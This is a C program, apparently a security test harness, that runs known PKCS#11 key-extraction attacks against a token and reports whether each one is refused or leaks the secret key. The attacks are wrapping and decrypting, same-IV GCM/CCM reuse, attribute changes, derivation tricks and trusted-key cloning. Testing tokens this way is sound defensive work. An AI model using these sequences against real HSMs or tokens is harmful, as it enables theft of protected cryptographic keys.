/* Tries the known ways to extract a sensitive key, and the legitimate calls next to them.
 *
 *   p11_extraction MODULE SLOT
 *
 * Initialises the slot's token. Prints "NAME CODE" for each attempt: the return value of the call that was refused, or 0 if all calls succeeded.
 * An attack that recovers the key's value also prints "LEAKED". */
#include <dlfcn.h>
#include <stdio.h>
#include <stdlib.h>
#include <string.h>
#include <unistd.h>

#include "pkcs11.h"

#define KEY_BYTES 32
#define FLOOD_CALLS 200
#define PIN (CK_UTF8CHAR *)"key-extraction", 14

#define ON(type) {type, &yes, sizeof yes}
#define OFF(type) {type, &no, sizeof no}
#define AES {CKA_CLASS, &secret_key, sizeof secret_key}, {CKA_KEY_TYPE, &aes, sizeof aes}
#define GENERIC {CKA_CLASS, &secret_key, sizeof secret_key}, {CKA_KEY_TYPE, &generic, sizeof generic}
#define LENGTH {CKA_VALUE_LEN, &key_bytes, sizeof key_bytes}
#define VALUE(bytes) {CKA_VALUE, bytes, KEY_BYTES}
#define TRUSTED ON(CKA_TRUSTED), OFF(CKA_PRIVATE), ON(CKA_WRAP), ON(CKA_UNWRAP)
#define READABLE ON(CKA_EXTRACTABLE), OFF(CKA_SENSITIVE)
/* Two arguments: the attributes and their number. */
#define TEMPLATE(...) (CK_ATTRIBUTE[]){__VA_ARGS__}, sizeof((CK_ATTRIBUTE[]){__VA_ARGS__}) / sizeof(CK_ATTRIBUTE)
#define GENERATE(...) generate(TEMPLATE(LENGTH, __VA_ARGS__))
#define IMPORT(bytes, ...) import(TEMPLATE(AES, VALUE(bytes), __VA_ARGS__))
/* A preparation, which must succeed. */
#define REQUIRE(call) require(call, #call)
/* A step of an attempt, which ends the attempt if it is refused. */
#define STEP(call) do { CK_RV rv_ = (call); if (rv_ != CKR_OK) return rv_; } while (0)

static CK_FUNCTION_LIST_3_2 *p11;
static CK_SESSION_HANDLE session;
static CK_BBOOL yes = CK_TRUE, no = CK_FALSE;
static CK_OBJECT_CLASS secret_key = CKO_SECRET_KEY;
static CK_KEY_TYPE aes = CKK_AES, generic = CKK_GENERIC_SECRET;
static CK_ULONG key_bytes = KEY_BYTES;
static CK_BYTE iv[16];
static CK_MECHANISM kw = {CKM_AES_KEY_WRAP, NULL, 0}, cbc = {CKM_AES_CBC_PAD, iv, sizeof iv};

/* The victim is the key under attack. Its value is used only to recognise a leak. */
static CK_BYTE victim_value[] = "the value that must stay secret!", known_value[] = "a value which the attacker knows";
static CK_OBJECT_HANDLE victim;

struct blob {
    CK_BYTE bytes[64];
    CK_ULONG size;
};

static void require(CK_RV rv, const char *call) {
    if (rv != CKR_OK) {
        printf("%s: 0x%lx\n", call, rv);
        exit(1);
    }
}

static void report(const char *name, CK_RV rv) {
    printf("%s %lx\n", name, rv);
}

static CK_OBJECT_HANDLE generate(CK_ATTRIBUTE *template, CK_ULONG count) {
    CK_OBJECT_HANDLE key;
    REQUIRE(p11->C_GenerateKey(session, &(CK_MECHANISM){CKM_AES_KEY_GEN, NULL, 0}, template, count, &key));
    return key;
}

static CK_OBJECT_HANDLE import(CK_ATTRIBUTE *template, CK_ULONG count) {
    CK_OBJECT_HANDLE key;
    REQUIRE(p11->C_CreateObject(session, template, count, &key));
    return key;
}

static CK_RV wrap(CK_MECHANISM *mechanism, CK_OBJECT_HANDLE wrapping_key, CK_OBJECT_HANDLE key, struct blob *wrapped) {
    wrapped->size = sizeof wrapped->bytes;
    return p11->C_WrapKey(session, mechanism, wrapping_key, key, wrapped->bytes, &wrapped->size);
}

static CK_RV recovered(const CK_BYTE *value) {
    if (memcmp(value, victim_value, KEY_BYTES) == 0) {
        printf("LEAKED\n");
    }
    return CKR_OK;
}

static CK_RV read_value(CK_OBJECT_HANDLE key) {
    CK_BYTE value[2 * KEY_BYTES] = {0};
    STEP(p11->C_GetAttributeValue(session, key, &(CK_ATTRIBUTE){CKA_VALUE, value, sizeof value}, 1));
    return recovered(value);
}

static CK_RV wrap_then_decrypt(CK_OBJECT_HANDLE wrapping_key, CK_OBJECT_HANDLE decrypting_key) {
    struct blob wrapped, plain = {.size = sizeof plain.bytes};
    STEP(wrap(&kw, wrapping_key, victim, &wrapped));
    STEP(p11->C_DecryptInit(session, &kw, decrypting_key));
    STEP(p11->C_Decrypt(session, wrapped.bytes, wrapped.size, plain.bytes, &plain.size));
    return recovered(plain.bytes);
}

/* With the same IV, counter modes use the same key stream for the known key and for the victim. */
static CK_RV wrap_with_same_iv(CK_MECHANISM mechanism, CK_OBJECT_HANDLE wrapping_key, CK_OBJECT_HANDLE known_key) {
    struct blob known, secret;
    REQUIRE(wrap(&mechanism, wrapping_key, known_key, &known));
    STEP(wrap(&mechanism, wrapping_key, victim, &secret));
    for (int i = 0; i < KEY_BYTES; i++) {
        secret.bytes[i] ^= known.bytes[i] ^ known_value[i];
    }
    return recovered(secret.bytes);
}

static CK_RV wrap_then_unwrap(CK_OBJECT_HANDLE wrapping_key, CK_MECHANISM *unwrapping, CK_ATTRIBUTE *template, CK_ULONG count) {
    struct blob wrapped;
    CK_OBJECT_HANDLE key;
    STEP(wrap(&kw, wrapping_key, victim, &wrapped));
    STEP(p11->C_UnwrapKey(session, unwrapping, wrapping_key, wrapped.bytes, wrapped.size, template, count, &key));
    (void)read_value(key);
    return CKR_OK;
}

/* Wraps the trusted key under the carrier, and unwraps it as a key that can decrypt. */
static CK_RV clone_then_decrypt(CK_OBJECT_HANDLE trusted, CK_OBJECT_HANDLE carrier) {
    struct blob wrapped;
    CK_OBJECT_HANDLE clone;
    STEP(wrap(&kw, carrier, trusted, &wrapped));
    STEP(p11->C_UnwrapKey(session, &kw, carrier, wrapped.bytes, wrapped.size, TEMPLATE(AES, ON(CKA_DECRYPT)), &clone));
    return wrap_then_decrypt(trusted, clone);
}

static CK_RV read_then_decrypt(CK_OBJECT_HANDLE trusted) {
    CK_BYTE value[KEY_BYTES];
    STEP(p11->C_GetAttributeValue(session, trusted, &(CK_ATTRIBUTE)VALUE(value), 1));
    return wrap_then_decrypt(trusted, IMPORT(value, ON(CKA_DECRYPT)));
}

static CK_RV copy_then_decrypt(CK_OBJECT_HANDLE wrapping_key) {
    CK_OBJECT_HANDLE copy;
    STEP(p11->C_CopyObject(session, wrapping_key, TEMPLATE(ON(CKA_DECRYPT)), &copy));
    return wrap_then_decrypt(wrapping_key, copy);
}

static CK_RV change_then_decrypt(CK_OBJECT_HANDLE wrapping_key) {
    STEP(p11->C_SetAttributeValue(session, wrapping_key, TEMPLATE(ON(CKA_DECRYPT))));
    return wrap_then_decrypt(wrapping_key, wrapping_key);
}

static CK_RV hide_decrypt_in_copy(CK_OBJECT_HANDLE key) {
    CK_OBJECT_HANDLE copy;
    STEP(p11->C_CopyObject(session, key, TEMPLATE(OFF(CKA_ENCRYPT), OFF(CKA_DECRYPT)), &copy));
    return wrap_then_decrypt(copy, key);
}

static CK_RV derive_then_read(CK_MECHANISM mechanism, CK_ULONG bytes) {
    CK_OBJECT_HANDLE key;
    STEP(p11->C_DeriveKey(session, &mechanism, victim, TEMPLATE(READABLE, {CKA_VALUE_LEN, &bytes, sizeof bytes}), &key));
    return read_value(key);
}

/* With RSA, C_DecapsulateKey does the same as C_UnwrapKey. */
static CK_RV decapsulate_then_read(void) {
    CK_ULONG bits = 2048;
    CK_RSA_PKCS_OAEP_PARAMS parameters = {CKM_SHA256, CKG_MGF1_SHA256, CKZ_DATA_SPECIFIED, NULL, 0};
    CK_MECHANISM oaep = {CKM_RSA_PKCS_OAEP, &parameters, sizeof parameters}, pair = {CKM_RSA_PKCS_KEY_PAIR_GEN, NULL, 0};
    CK_BYTE ciphertext[256];
    CK_ULONG size = sizeof ciphertext;
    CK_OBJECT_HANDLE public_key, private_key, key;
    REQUIRE(p11->C_GenerateKeyPair(session, &pair, TEMPLATE({CKA_MODULUS_BITS, &bits, sizeof bits}, ON(CKA_ENCAPSULATE)), TEMPLATE(ON(CKA_DECAPSULATE)), &public_key, &private_key));
    REQUIRE(p11->C_EncapsulateKey(session, &oaep, public_key, TEMPLATE(AES, LENGTH), ciphertext, &size, &key));
    STEP(p11->C_DecapsulateKey(session, &oaep, private_key, TEMPLATE(AES, LENGTH, READABLE), ciphertext, size, &key));
    return read_value(key);
}

static void attack_wrapping(CK_OBJECT_HANDLE wrapping_key) {
    CK_GCM_PARAMS gcm = {.pIv = iv, .ulIvLen = 12, .ulTagBits = 128};
    CK_CCM_PARAMS ccm = {.ulDataLen = KEY_BYTES, .pNonce = iv, .ulNonceLen = 12, .ulMACLen = 16};
    CK_OBJECT_HANDLE known = IMPORT(known_value, READABLE, ON(CKA_DECRYPT));
    CK_OBJECT_HANDLE versatile = GENERATE(ON(CKA_WRAP), ON(CKA_DECRYPT));
    report("wrap-and-unwrap", wrap_then_unwrap(wrapping_key, &kw, TEMPLATE(AES)));
    report("same-iv-gcm", wrap_with_same_iv((CK_MECHANISM){CKM_AES_GCM, &gcm, sizeof gcm}, wrapping_key, known));
    report("same-iv-ccm", wrap_with_same_iv((CK_MECHANISM){CKM_AES_CCM, &ccm, sizeof ccm}, wrapping_key, known));
    report("wrap-then-decrypt", wrap_then_decrypt(versatile, versatile));
    report("wrap-with-known-key", wrap_then_decrypt(IMPORT(known_value, ON(CKA_WRAP)), known));
    report("unwrap-readable", wrap_then_unwrap(wrapping_key, &kw, TEMPLATE(AES, READABLE)));
    report("unwrap-with-padding", wrap_then_unwrap(wrapping_key, &cbc, TEMPLATE(AES)));
    CK_MECHANISM zeros = {CKM_AES_CBC, iv, sizeof iv}, pkcs7 = {CKM_AES_KEY_WRAP_PKCS7, NULL, 0};
    report("unwrap-with-zero-padding", wrap_then_unwrap(wrapping_key, &zeros, TEMPLATE(AES)));
    report("unwrap-with-pkcs7-padding", wrap_then_unwrap(wrapping_key, &pkcs7, TEMPLATE(AES)));
    report("wrap-with-zero-padding", wrap(&zeros, wrapping_key, victim, &(struct blob){0}));
    report("wrap-with-pkcs7-padding", wrap(&pkcs7, wrapping_key, victim, &(struct blob){0}));
    report("decapsulate-readable", decapsulate_then_read());
    report("add-decrypt-to-session-key", change_then_decrypt(GENERATE(ON(CKA_WRAP))));
    report("add-decrypt-to-token-key", change_then_decrypt(GENERATE(ON(CKA_WRAP), ON(CKA_TOKEN))));
    report("add-decrypt-to-copy", copy_then_decrypt(wrapping_key));
    report("hide-decrypt-in-copy", hide_decrypt_in_copy(versatile));
}

/* The key derivation function of SP 800-108, keyed with a known key, with the victim as its input. */
static CK_RV derive_from_input(CK_MECHANISM_TYPE prf) {
    CK_SP800_108_COUNTER_FORMAT counter = {CK_FALSE, 8};
    CK_PRF_DATA_PARAM fields[] = {{CK_SP800_108_ITERATION_VARIABLE, &counter, sizeof counter}, {CK_SP800_108_KEY_HANDLE, &victim, sizeof victim}};
    CK_SP800_108_KDF_PARAMS parameters = {prf, 2, fields, 0, NULL};
    CK_MECHANISM kdf = {CKM_SP800_108_COUNTER_KDF, &parameters, sizeof parameters};
    CK_OBJECT_HANDLE key, base = prf == CKM_AES_CMAC ? IMPORT(known_value, ON(CKA_DERIVE)) : import(TEMPLATE(GENERIC, VALUE(known_value), ON(CKA_DERIVE)));
    return p11->C_DeriveKey(session, &kdf, base, TEMPLATE(AES, LENGTH, READABLE), &key);
}

/* The first step of shaping the victim as a private key, whose public key would reveal a part of it. */
static CK_RV prepend_to_victim(CK_BBOOL extractable) {
    CK_KEY_DERIVATION_STRING_DATA header = {known_value, KEY_BYTES};
    CK_MECHANISM prepend = {CKM_CONCATENATE_DATA_AND_BASE, &header, sizeof header};
    CK_OBJECT_HANDLE key;
    return p11->C_DeriveKey(session, &prepend, victim, TEMPLATE(ON(CKA_SENSITIVE), {CKA_EXTRACTABLE, &extractable, sizeof extractable}), &key);
}

static void attack_derivation(void) {
    CK_BYTE zeros[KEY_BYTES] = {0};
    CK_KEY_DERIVATION_STRING_DATA data = {zeros, sizeof zeros};
    CK_ULONG first_bit = 0;
    report("derive-readable", derive_then_read((CK_MECHANISM){CKM_XOR_BASE_AND_DATA, &data, sizeof data}, KEY_BYTES));
    report("derive-one-byte", derive_then_read((CK_MECHANISM){CKM_EXTRACT_KEY_FROM_KEY, &first_bit, sizeof first_bit}, 1));
    report("derive-with-cmac-input", derive_from_input(CKM_AES_CMAC));
    report("derive-with-hmac-input", derive_from_input(CKM_SHA256_HMAC));
    report("derive-by-hmac", p11->C_SignInit(session, &(CK_MECHANISM){CKM_SHA256_HMAC, NULL, 0}, GENERATE(ON(CKA_SIGN), ON(CKA_DERIVE))));
    report("concatenate-extractable", prepend_to_victim(CK_TRUE));
    report("concatenate-unextractable", prepend_to_victim(CK_FALSE));
}

/* Repeats a call that violates a rule which no other attempt violates. */
static CK_RV flood(CK_OBJECT_HANDLE wrapping_key) {
    CK_OBJECT_HANDLE key = GENERATE(ON(CKA_EXTRACTABLE), ON(CKA_WRAP_WITH_TRUSTED));
    struct blob wrapped;
    CK_RV rv = CKR_OK;
    for (int i = 0; i < FLOOD_CALLS; i++) {
        rv = wrap(&kw, wrapping_key, key, &wrapped);
    }
    return rv;
}

static void load(const char *module) {
    CK_C_GetInterface get;
    CK_INTERFACE *found;
    void *library = dlopen(module, RTLD_NOW | RTLD_LOCAL);
    void *symbol = library == NULL ? NULL : dlsym(library, "C_GetInterface");
    if (symbol == NULL) {
        printf("%s\n", dlerror());
        exit(1);
    }
    memcpy(&get, &symbol, sizeof get);
    REQUIRE(get(NULL, NULL, &found, 0));
    p11 = found->pFunctionList;
}

static void log_in_as_security_officer(CK_SLOT_ID slot) {
    REQUIRE(p11->C_Initialize(NULL));
    REQUIRE(p11->C_InitToken(slot, PIN, (CK_UTF8CHAR *)"key-extraction                  "));
    REQUIRE(p11->C_OpenSession(slot, CKF_SERIAL_SESSION | CKF_RW_SESSION, NULL, NULL, &session));
    REQUIRE(p11->C_Login(session, CKU_SO, PIN));
    REQUIRE(p11->C_InitPIN(session, PIN));
}

int main(int argc, char **argv) {
    if (argc != 3) {
        printf("usage: p11_extraction MODULE SLOT\n");
        return 2;
    }
    /* One unbuffered stream keeps the results in order with the log of the library. */
    setvbuf(stdout, NULL, _IONBF, 0);
    dup2(STDOUT_FILENO, STDERR_FILENO);
    load(argv[1]);
    log_in_as_security_officer(strtoul(argv[2], NULL, 10));
    CK_BYTE officers_value[] = "only the officer knows this one.";
    CK_OBJECT_HANDLE trusted = IMPORT(officers_value, TRUSTED, ON(CKA_TOKEN));
    CK_OBJECT_HANDLE extractable = GENERATE(TRUSTED, ON(CKA_EXTRACTABLE));
    CK_OBJECT_HANDLE imported_extractable = IMPORT(known_value, TRUSTED, ON(CKA_EXTRACTABLE));
    CK_OBJECT_HANDLE readable = GENERATE(TRUSTED, READABLE);
    CK_OBJECT_HANDLE derives = GENERATE(TRUSTED, ON(CKA_DERIVE));
    report("hide-extractable", p11->C_SetAttributeValue(session, IMPORT(known_value, TRUSTED, ON(CKA_EXTRACTABLE)), TEMPLATE(OFF(CKA_EXTRACTABLE))));
    REQUIRE(p11->C_Logout(session));

    REQUIRE(p11->C_Login(session, CKU_USER, PIN));
    victim = IMPORT(victim_value, ON(CKA_SENSITIVE), ON(CKA_EXTRACTABLE), ON(CKA_DERIVE));
    CK_OBJECT_HANDLE wrapping_key = GENERATE(ON(CKA_WRAP), ON(CKA_UNWRAP));
    attack_wrapping(wrapping_key);
    attack_derivation();
    report("wrap-and-unwrap-with-imported-trusted-key", wrap_then_unwrap(trusted, &kw, TEMPLATE(AES)));
    report("clone-trusted-key-under-itself", clone_then_decrypt(extractable, extractable));
    report("clone-trusted-key-under-another", clone_then_decrypt(imported_extractable, wrapping_key));
    report("clone-unextractable-trusted-key", clone_then_decrypt(trusted, wrapping_key));
    report("read-trusted-key", read_then_decrypt(readable));
    report("wrap-with-trusted-key-that-derives", wrap(&kw, derives, victim, &(struct blob){0}));
    report("copy-trusted-key", copy_then_decrypt(trusted));
    report("change-trusted-key", change_then_decrypt(trusted));
    report("trust-own-key", p11->C_SetAttributeValue(session, wrapping_key, TEMPLATE(ON(CKA_TRUSTED))));
    report("flood", flood(wrapping_key));
    REQUIRE(p11->C_Finalize(NULL));
    return 0;
}
